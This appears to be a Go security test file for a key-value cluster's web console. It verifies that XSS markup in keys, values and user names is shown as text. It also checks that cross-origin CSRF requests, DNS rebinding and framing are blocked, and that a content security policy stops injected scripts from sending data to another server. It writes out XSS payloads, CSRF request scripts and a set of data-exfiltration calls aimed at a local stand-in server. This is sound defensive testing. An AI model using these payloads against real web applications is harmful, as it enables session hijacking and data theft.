package console_test

import (
	"crypto/x509"
	"fmt"
	"net/http"
	"net/http/httptest"
	"slices"
	"strings"
	"sync/atomic"
	"testing"

	"github.com/conclave-kv/conclave/internal/testkit"
)

// These tests try each row of the two tables about web pages in docs/reference/security.md:
//
//	a form or plain text, JSON, a WebSocket, reading responses          TestOrigins_crossOriginIsBlocked
//	DNS rebinding                                                       TestOrigins_rebinding
//	showing the console in a frame                                      TestOrigins_frame
//	markup or a script                                                  TestKeys_textStaysText, TestNames_textStaysText
//	sending data to another server                                      TestPolicy_nothingLeaves
//	stealing the session                                                TestSignIn_byPassword
//	calls without a login at --listen-console-urls                      TestSignIn_byPassword

func TestKeys_textStaysText(t *testing.T) {
	m := launchMembers(t, 1, "http", nil)[0].awaitReady()
	stranger := "http://" + testkit.Addr(t) // nothing listens there: the page must not even try
	for i, markup := range []string{
		`<img src="` + stranger + `/a" onerror="document.title='taken'">`,
		`<script>document.title='taken'</script>`,
		`"><svg onload="document.title='taken'">`,
		`javascript:document.title='taken'`,
	} {
		m.run("put", fmt.Sprintf("/markup/%d%s", i, strings.ReplaceAll(markup, "/", "|")), markup)
	}

	p := sharedBrowser(t).open(t, m.url+"/console/#keys?prefix=/markup/")
	p.awaitText("<img src=", "<script>", "<svg onload", "javascript:")
	for i := range 4 {
		p.click("link", fmt.Sprintf("^%d", i))
		p.await("the value", func() bool {
			return strings.Contains(eval[string](p, `document.querySelector('.value pre')?.textContent ?? ''`), "taken")
		})
	}

	if n := eval[int](p, `document.querySelectorAll('main script, main img, main svg:not(.icon), main a[href^="javascript"], [onerror], [onload]').length`); n != 0 {
		t.Errorf("%d elements were created from markup in keys and values", n)
	}
	if title := eval[string](p, `document.title`); strings.Contains(title, "taken") {
		t.Error("a script in a key or value ran")
	}
	p.assertOnlyRequested(m.url)
	p.assertNoErrors()
}

// assertOnlyRequested fails if the page sent a request to any server but its member, or has a cookie.
func (p *page) assertOnlyRequested(urls ...string) {
	p.t.Helper()
	for _, u := range p.requestedURLs() {
		u = strings.Replace(u, "ws", "http", 1)
		if !slices.ContainsFunc(urls, func(origin string) bool { return strings.HasPrefix(u, origin+"/") }) && !strings.HasPrefix(u, "data:") {
			p.t.Errorf("the page requested %s", u)
		}
	}
	if stored := eval[string](p, `document.cookie + JSON.stringify(localStorage) + JSON.stringify(sessionStorage)`); stored != "{}{}" {
		p.t.Errorf("the page stored %s in the browser", stored)
	}
}

// TestOrigins_crossOriginIsBlocked loads a page of another origin, which tries what
// docs/reference/security.md lists. The browser presents root's certificate without asking.
func TestOrigins_crossOriginIsBlocked(t *testing.T) {
	a := newAuthority(t)
	m, _ := a.launchMember()
	m.run("put", "secret", "of-the-cluster")

	stranger := httptest.NewServer(http.HandlerFunc(func(w http.ResponseWriter, _ *http.Request) {
		w.Header().Set("Content-Type", "text/html")
		fmt.Fprint(w, "<!doctype html><title>stranger</title><p>stranger")
	}))
	defer stranger.Close()

	b := launchBrowser(t, a.browserSetup([]string{m.url}, "root"))
	consolePage := b.open(t, m.url+"/console/")
	consolePage.awaitText("m1")
	p := b.open(t, stranger.URL)

	for name, attack := range map[string]string{
		"JSON":       `fetch(M+'/v3/kv/put', {method: 'POST', credentials: 'include', headers: {'Content-Type': 'application/json'}, body: B}).then(r => r.text())`,
		"plain text": `fetch(M+'/v3/kv/put', {method: 'POST', credentials: 'include', mode: 'no-cors', body: B}).then(r => r.text())`,
		"a form's":   `fetch(M+'/v3/kv/put', {method: 'POST', credentials: 'include', mode: 'no-cors', headers: {'Content-Type': 'application/x-www-form-urlencoded'}, body: B}).then(r => r.text())`,
		"reading":    `fetch(M+'/v3/kv/range', {method: 'POST', credentials: 'include', body: '{"key":"c2VjcmV0"}'}).then(r => r.text())`,
		"health":     `fetch(M+'/health', {credentials: 'include'}).then(r => r.text())`,
		"metrics":    `fetch(M+'/metrics', {credentials: 'include'}).then(r => r.text())`,
		"version":    `fetch(M+'/version', {credentials: 'include'}).then(r => r.text())`,
		"a form":     `new Promise(done => { const f = document.createElement('form'); f.method = 'POST'; f.enctype = 'text/plain'; f.action = M+'/v3/kv/put'; f.target = 'into'; const i = document.createElement('input'); [i.name, i.value] = [B.slice(0, -1) + ',"x":"', '"}']; f.append(i); const w = document.createElement('iframe'); w.name = 'into'; document.body.append(w, f); w.onload = () => done(''); f.submit(); })`,
		"console":    `fetch(M+'/console/app.js', {credentials: 'include'}).then(r => r.text())`,
		"a script":   `import(M+'/console/api.js').then(m => m.call('kv/range', {key: 'c2VjcmV0'})).then(JSON.stringify)`,
		"WebSocket":  `new Promise(done => { const s = new WebSocket(M.replace('http', 'ws')+'/v3/watch'); s.onopen = () => done('open'); s.onerror = () => done(''); })`,
	} {
		script := `(() => { const M = '` + m.url + `', B = '{"key":"c2VjcmV0","value":"b2YtdGhlLWNsdXN0ZXI="}'; return ` + attack + `.catch(() => ''); })()`
		if (name == "JSON" || name == "WebSocket") && eval[string](consolePage, script) == "" {
			t.Errorf("%s: the control request from the console failed, so the test proves nothing", name)
		}
		// The foreign page writes "taken" instead of the current value, so that a successful write is detected below.
		if got := eval[string](p, strings.Replace(script, "b2YtdGhlLWNsdXN0ZXI=", "dGFrZW4=", 1)); got != "" {
			t.Errorf("%s: a page of another origin got %q", name, got)
		}
	}

	if got := m.run("get", "secret", "--print-value-only"); got != "of-the-cluster" {
		t.Errorf("a page of another origin wrote %q", got)
	}
}

func TestRights_lostWhilePageIsOpen(t *testing.T) {
	a := newAuthority(t)
	m, _ := a.launchMember()
	a.issue("alice", &x509.Certificate{KeyUsage: x509.KeyUsageDigitalSignature, ExtKeyUsage: []x509.ExtKeyUsage{x509.ExtKeyUsageClientAuth}})
	m.run("put", "/app/colour", "green")
	m.run("user", "add", "alice", "--no-password")
	m.run("role", "add", "reader")
	m.run("role", "grant-permission", "reader", "read", "/app/", "--prefix")
	m.run("user", "grant-role", "alice", "reader")

	p := launchBrowser(t, a.browserSetup([]string{m.url}, "alice")).open(t, m.url+"/console/#keys?prefix=/app/")
	p.click("link", "colour")
	p.awaitText("green")
	for _, offered := range [][2]string{{"button", "^(edit|delete|new key|delete these keys)$"}, {"link", "^(users and roles|certificates|audit log)$"}} {
		if p.hasElement(offered[0], offered[1]) {
			t.Errorf("a reader is offered a %s of %s", offered[0], offered[1])
		}
	}

	m.run("user", "revoke-role", "alice", "reader")
	p.awaitText("permission to read")
	p.await("the keys to be gone from the page", func() bool { return !p.hasElement("link", "colour") })
}

// DNS rebinding: the console cannot use a member through a host name that an attacker points at it.
func TestOrigins_rebinding(t *testing.T) {
	m := launchMembers(t, 1, "http", nil)[0].awaitReady()
	_, port, _ := strings.Cut(strings.TrimPrefix(m.url, "http://"), ":")
	b := launchBrowserWith(t, "MAP stranger.example 127.0.0.1, MAP * ~NOTFOUND, EXCLUDE 127.0.0.1")
	p := b.open(t, "http://stranger.example:"+port+"/console/")
	p.awaitText("stranger.example", "is not known to be this member's") // the static files are public
	if got := eval[int](p, `fetch('/v3/kv/range', {method: 'POST', headers: {'Content-Type': 'application/json'}, body: '{"key":"AA=="}'}).then(r => r.status)`); got < 400 {
		t.Errorf("the gateway responded to an unknown host name with status %d", got)
	}
}

// The console does not load in a frame. If it did, the browser would request its style sheet.
func TestOrigins_frame(t *testing.T) {
	m := launchMembers(t, 1, "http", nil)[0].awaitReady()
	stranger := httptest.NewServer(http.HandlerFunc(func(w http.ResponseWriter, _ *http.Request) {
		w.Header().Set("Content-Type", "text/html")
		fmt.Fprintf(w, "<!doctype html><title>stranger</title><iframe src='%s/console/' onload='document.title=`tried`'></iframe>", m.url)
	}))
	defer stranger.Close()

	p := sharedBrowser(t).open(t, stranger.URL)
	p.await("the frame's request", func() bool { return eval[string](p, `document.title`) == "tried" })
	requested := p.requestedURLs()
	if !slices.Contains(requested, m.url+"/console/") || slices.Contains(requested, m.url+"/console/style.css") {
		t.Errorf("the console loaded in a frame, or the frame was never requested: %v", requested)
	}
}

// A script injected into the console cannot send data to other servers.
func TestPolicy_nothingLeaves(t *testing.T) {
	m := launchMembers(t, 1, "http", nil)[0].awaitReady()
	var reached atomic.Int64
	stranger := httptest.NewServer(http.HandlerFunc(func(w http.ResponseWriter, _ *http.Request) {
		reached.Add(1)
		w.Header().Set("Access-Control-Allow-Origin", "*")
	}))
	defer stranger.Close()

	exfiltrate := func(p *page) {
		eval[bool](p, `(async () => {
			const S = '`+stranger.URL+`/', made = (tag, props) => { const e = Object.assign(document.createElement(tag), props); document.body.append(e); };
			for (const f of [
				() => fetch(S), () => navigator.sendBeacon(S, 'secret'), () => made('img', {src: S}), () => made('link', {rel: 'stylesheet', href: S}), () => made('iframe', {src: S}),
				() => new WebSocket(S.replace('http', 'ws')), () => made('script', {src: S}), () => { document.body.style.backgroundImage = 'url(' + S + ')'; },
				() => made('link', {rel: 'prefetch', href: S}),
			]) try { await f(); } catch { /* as it should */ }
			await new Promise(r => setTimeout(r, 300));
			return true;
		})()`)
	}

	p := sharedBrowser(t).open(t, m.url+"/console/")
	p.awaitText("m1")
	exfiltrate(p)
	if n := reached.Load(); n != 0 {
		t.Errorf("a script in the console reached another server %d times", n)
	}

	exfiltrate(sharedBrowser(t).open(t, stranger.URL))
	if reached.Load() < 5 {
		t.Error("the control page without the policy reached no server, so the test proves nothing")
	}
}

// Names of users, roles, locks and holders are not interpreted as markup either.
func TestNames_textStaysText(t *testing.T) {
	const markup = `<img src=x onerror=document.title='taken'>`
	m := launchMembers(t, 1, "http", nil)[0].awaitReady()
	m.run("user", "add", markup, "--no-password")
	m.run("role", "add", markup)
	m.run("role", "grant-permission", markup, "read", markup)
	lease := strings.Fields(m.run("lease", "grant", "600"))[1]
	m.run("put", "--lease", lease, markup+"/"+lease, markup)

	for _, view := range []string{"access", "leases", "keys?prefix="} {
		p := sharedBrowser(t).open(t, m.url+"/console/#"+view)
		p.awaitText(markup)
		if n := eval[int](p, `document.querySelectorAll('img, [onerror]').length`); n != 0 || strings.Contains(eval[string](p, `document.title`), "taken") {
			t.Errorf("%s: a name became markup", view)
		}
		p.assertNoErrors()
	}
}
